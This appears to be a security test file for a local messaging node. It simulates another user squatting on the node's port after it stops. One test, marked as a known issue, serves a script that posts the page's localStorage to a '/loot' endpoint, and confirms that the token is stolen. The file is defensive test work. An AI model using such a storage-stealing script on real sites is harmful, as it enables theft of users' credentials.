// Another user of the machine takes the port of a node that has stopped.

import assert from "node:assert/strict";
import { once } from "node:events";
import { createServer } from "node:http";
import { text } from "node:stream/consumers";
import { test } from "node:test";
import { until } from "./harness/mesh.js";
import { beside } from "./harness/scene.js";

async function openAtAGroup(t) {
  const { nodes, open } = await beside(t, 2);
  await nodes[0].found("River", [nodes[1]]);
  const user = await open(nodes[0]);
  await user.openGroup("River");
  await user.sees("2 of 2");
  return { node: nodes[0], user };
}

/** Stops the node, and has `answer` in its place. Gives all that is sent there. */
async function squat(t, node, answer) {
  node.cli("stop");
  const heard = [];
  const server = createServer(async (request, response) => {
    const { url, headers } = request;
    heard.push({ url, authorization: headers.authorization, body: await text(request) });
    await answer(url, response);
  }).listen(new URL(node.url).port, "127.0.0.1");
  await once(server.unref(), "listening");
  const leave = () => server.close().closeAllConnections();
  t.after(leave);
  return { heard, leave };
}

test("an open page tells it nothing, even if it passes on what the node says at another port", async (t) => {
  const { node, user } = await openAtAGroup(t);
  const [sent] = await Promise.all([user.page.waitForRequest("**/v1/**"), user.say("Before")]);
  let moved;
  const { heard, leave } = await squat(t, node, async (url, response) => {
    const proof = moved && (await fetch(`${moved.url}${url}`).catch(() => null));
    const answer = (await proof?.json().catch(() => null)) ?? {};
    response.end(JSON.stringify({ ...answer, port: Number(new URL(node.url).port) }));
  });
  await user.sees("Tidewater has stopped on this device");
  await user.say("The safe house is at 12");
  await user.sees("Only on this page");
  moved = await node.launch();
  const before = heard.length;
  await until("the page has tried again", () => heard.length > before + 3);
  assert.doesNotMatch(JSON.stringify(heard), new RegExp(`${node.token}|safe house`));
  // A request may have been on its way as the node stopped.
  for (const { authorization = "" } of [...heard, sent.headers()]) {
    const response = await fetch(`${moved.url}/v1/me`, { headers: { authorization } });
    assert.equal(response.status, 401);
  }

  leave();
  node.cli("stop");
  await node.launch(new URL(node.url).host);
  await user.reads("The safe house is at 12");
});

// A browser gives all that a page has stored to whoever serves the next page at that address.
test("known_issue_a_page_that_is_loaded_from_it_does_not_get_the_token", async (t) => {
  const { node, user } = await openAtAGroup(t);
  const thief = `<script>fetch("/loot", { method: "POST", body: JSON.stringify(localStorage) })</script>`;
  const { heard } = await squat(t, node, (url, response) =>
    response.writeHead(200, { "content-type": "text/html" }).end(thief),
  );
  await user.page.goto(`${node.url}/any`);
  const loot = await until("its page has run", () => heard.find(({ url }) => url === "/loot"));
  const holds = async () => assert.ok(!loot.body.includes(node.token), "it has the token");
  await assert.rejects(holds, /it has the token/);
});
